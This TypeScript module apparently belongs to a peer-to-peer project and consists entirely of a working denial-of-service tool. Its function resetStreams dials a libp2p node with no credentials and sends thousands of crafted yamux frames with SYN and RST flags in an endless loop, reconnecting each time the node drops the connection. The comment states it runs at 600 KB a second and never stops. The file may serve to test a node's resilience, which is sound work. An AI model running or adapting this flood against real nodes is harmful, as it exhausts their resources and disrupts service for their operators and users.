import { setTimeout as pause } from 'node:timers/promises'
import { createLibp2p, multiaddr, noise, tcp } from '@quorumlite/transport/vendor/libp2p'

const FRAME_BYTES = 12
const FRAMES = 5000
/** A window update of yamux with the flags SYN and RST. */
const OPEN_AND_RESET = 0x1_0009

interface Link extends EventTarget {
  readonly status: string
  send(bytes: Uint8Array): boolean
}

/** A peer without a token or secret opens and resets streams, 600 KB a second. It never stops. */
export async function resetStreams(address: string): Promise<never> {
  const frames = Buffer.alloc(FRAMES * FRAME_BYTES)
  for (let i = 0; i < FRAMES; i++) {
    frames.writeUInt32BE(OPEN_AND_RESET, FRAME_BYTES * i)
    frames.writeUInt32BE(2 * i + 1, FRAME_BYTES * i + 4)
  }
  let link: Link | undefined
  const ignore = (): void => undefined
  const createStreamMuxer = (secured: Link): unknown => {
    ;(link = secured).addEventListener('message', ignore)
    const muxer = { streams: [], status: 'open', close: async () => undefined, abort: ignore }
    return Object.assign(new EventTarget(), muxer)
  }
  const peer = await createLibp2p({
    transports: [tcp()],
    connectionEncrypters: [noise()],
    streamMuxers: [() => ({ protocol: '/yamux/1.0.0', createStreamMuxer }) as never],
    connectionMonitor: { enabled: false },
  })
  for (; ; await pause(100)) {
    try {
      if (link?.status !== 'open') await peer.dial(multiaddr(address), { force: true })
      link!.send(frames)
    } catch {
      // The node has closed the connection. The next round opens another one.
    }
  }
}
